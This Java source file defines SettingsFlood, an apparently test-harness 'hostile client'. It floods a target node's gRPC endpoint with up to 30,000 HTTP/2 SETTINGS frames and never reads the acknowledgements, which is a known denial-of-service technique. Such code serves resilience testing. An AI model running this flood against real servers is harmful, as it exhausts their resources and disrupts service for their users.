package dev.coordinator.system.hostile;

import java.io.IOException;

/** Sends SETTINGS frames without end, each of which requires an acknowledgement, and reads none. */
public final class SettingsFlood implements HostileClient {

    private static final int SETTINGS = 30_000;

    @Override
    public void commit(TargetNode targetNode) throws IOException {
        try (RawHttp2 connection = RawHttp2.nonReading(targetNode.grpc())) {
            boolean isOpen = true;
            for (int i = 0; i < SETTINGS && isOpen; i++) {
                isOpen = connection.frame(RawHttp2.SETTINGS, 0, 0);
            }
        }
    }
}
